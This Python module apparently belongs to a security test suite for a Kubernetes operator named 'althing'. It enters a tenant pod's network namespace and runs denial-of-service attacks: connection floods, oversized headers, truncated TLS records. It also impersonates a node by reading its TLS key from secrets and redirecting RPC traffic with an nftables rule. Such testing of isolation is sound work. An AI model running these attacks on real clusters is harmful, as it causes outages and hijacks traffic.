"""Attacks from the tenant's pod. They run in its network namespace, in place of an image of the tenant's own."""

import concurrent.futures
import contextlib
import ctypes
import functools
import http.server
import itertools
import json
import pathlib
import resource
import socket
import socketserver
import ssl
import subprocess
import tempfile
import time

from api import pod_address, read_secret
from api_attacks import create_group, send_steps

OPERATOR = "app.kubernetes.io/name=althing-operator"
CONNECTIONS = 4000


def node_address(namespace, number):
    return pod_address(namespace, f"althing.dev/node=node-{number}")


def find_process(address):
    """Returns the folder in /proc of the Althing process whose pod has this address."""
    for folder in pathlib.Path("/proc").glob("[0-9]*"):
        with contextlib.suppress(OSError):
            routes = " ".join((folder / "net/fib_trie").read_text().split())
            if f" {address} /32 host LOCAL" in routes and (folder / "comm").read_text().startswith("althing-"):
                return folder
    raise RuntimeError(f"no process runs in the pod with the address {address}")


def run_in_pod(work):
    """Uses a new thread, because setns(2) moves only the calling thread and those that it starts."""
    def enter():
        if ctypes.CDLL(None).setns(network.fileno(), 0) != 0:
            raise RuntimeError("the pod's network cannot be entered; run as root")
        return work()

    with (find_process(node_address("tenant", 0)) / "ns/net").open() as network, concurrent.futures.ThreadPoolExecutor() as pool:
        return pool.submit(enter).result()


def can_connect(address):
    try:
        run_in_pod(lambda: socket.create_connection(address, timeout=1).close())
    except OSError:
        return False
    return True


def flood(find_targets, payload, _tenant, end):
    """Keeps the newest connections open, and never reads from them."""
    targets = find_targets()
    resource.setrlimit(resource.RLIMIT_NOFILE, (2 * CONNECTIONS, resource.getrlimit(resource.RLIMIT_NOFILE)[1]))

    def work():
        held, results = [], []
        for target in itertools.takewhile(lambda _: time.monotonic() < end, itertools.cycle(targets)):
            try:
                held.append(socket.create_connection(target, timeout=0.2))
                results.append(True)
                with contextlib.suppress(OSError):
                    held[-1].sendall(payload)
            except OSError:
                results.append(False)
            if len(held) > CONNECTIONS:
                held.pop(0).close()
        for connection in held:
            connection.close()
        return results.count(True), results.count(False)

    return run_in_pod(work)


def respond(body, missing=0):
    return [b"HTTP/1.1 200 OK\r\nContent-Length: %d\r\n\r\n" % (len(body) + missing), body]


def encode_state(members):
    """Returns a valid response about a group with this many sealers, each with a proof of life (node/governance/src/encode.rs)."""
    def long_list(content):
        length = len(content).to_bytes(4, "big").lstrip(b"\0")
        return bytes([0xF7 + len(length)]) + length + content

    rows = b"".join(long_list(b"\xb8\x40" + n.to_bytes(64, "big") + b"\x02\x01") for n in range(members))
    state = b"\x02" + long_list(b"\xa0" + bytes(32) + b"\xc0" + long_list(rows) + bytes.fromhex("c08080c0c0c0c0c0c0c08080"))
    results = [{"number": "0x1", "timestamp": "0x1"}, f"0x{32:064x}{len(state):064x}{(state + bytes(-len(state) % 32)).hex()}"]
    return json.dumps([{"id": n, "result": it} for n, it in enumerate(results)]).encode()


def impersonate_node(groups, response, tenant, end):
    """Reports these groups, creates 300 Groups with their ids, and sends the parts of `response` for each request about one."""
    send_steps(tenant, end, 300, lambda n: create_group(n, min(len(groups), 300)))
    tls = ssl.SSLContext(ssl.PROTOCOL_TLS_SERVER)
    with tempfile.NamedTemporaryFile("w") as file:
        for secret in [("node-0-key", "key.pem"), ("node-0-certificate", "node.crt")]:
            print(read_secret(tenant, "tenant", *secret), file=file, flush=True)
        tls.load_cert_chain(file.name)
    report, paths = respond(json.dumps({"result": {"groups": groups}}).encode()), []

    class Handler(http.server.BaseHTTPRequestHandler):
        timeout = 2

        def do_POST(self):
            self.rfile.read(int(self.headers["Content-Length"]))
            paths.append(self.path)
            with contextlib.suppress(OSError):
                self.wfile.writelines(report if self.path == "/" else response)
                self.rfile.read(1)

    class Server(socketserver.ThreadingTCPServer):
        allow_reuse_address, request_queue_size, timeout = True, 128, 1

    def work():
        rule = "table ip impostor { chain rpc { type nat hook prerouting priority 0; tcp dport 8545 redirect to 18545; }; }"
        with Server(("", 18545), Handler) as server:
            server.socket = tls.wrap_socket(server.socket, server_side=True)
            subprocess.run(["nft", rule], check=True)
            while time.monotonic() < end:
                server.handle_request()
            subprocess.run(["nft", "delete table ip impostor"], check=True)

    run_in_pod(work)
    return sum(path != "/" or not response for path in paths), 0


def list_attacks():
    def operator():
        return [(pod_address("althing-system", OPERATOR), 8080)]

    def sealers():
        return [(node_address("trade", number), 30300) for number in range(4)]

    in_sync = {n + 1: {"inSync": True} for n in range(300)}
    chunks = [b"HTTP/1.1 200 OK\r\nTransfer-Encoding: chunked\r\n\r\n"] + [(b"1" + b" " * 8000 + b"\r\nx\r\n") * 100] * 1000
    return {
        "unfinished states": functools.partial(impersonate_node, in_sync, respond(b" " * 8_000_000, missing=1)),
        "padded chunks": functools.partial(impersonate_node, in_sync, chunks),
        "copied report": functools.partial(impersonate_node, {1: {"notReady": "x" * 8_000_000}}, []),
        # Both just fit into their shares.
        "dense responses": functools.partial(impersonate_node, dict.fromkeys(range(301, 16_000), []) | in_sync, respond(encode_state(300))),
        "endless headers": functools.partial(flood, operator, b"GET /livez HTTP/1.1\r\nJunk: " + b"x" * 400_000),
        "unread metrics": functools.partial(flood, operator, b"GET /metrics HTTP/1.1\r\nHost: a\r\n\r\n" * 1000),
        # A TLS record that lacks its last byte.
        "endless handshakes": functools.partial(flood, sealers, b"\x16\x03\x01\x40\x00" + b"\x01" * 0x3FFF),
    }
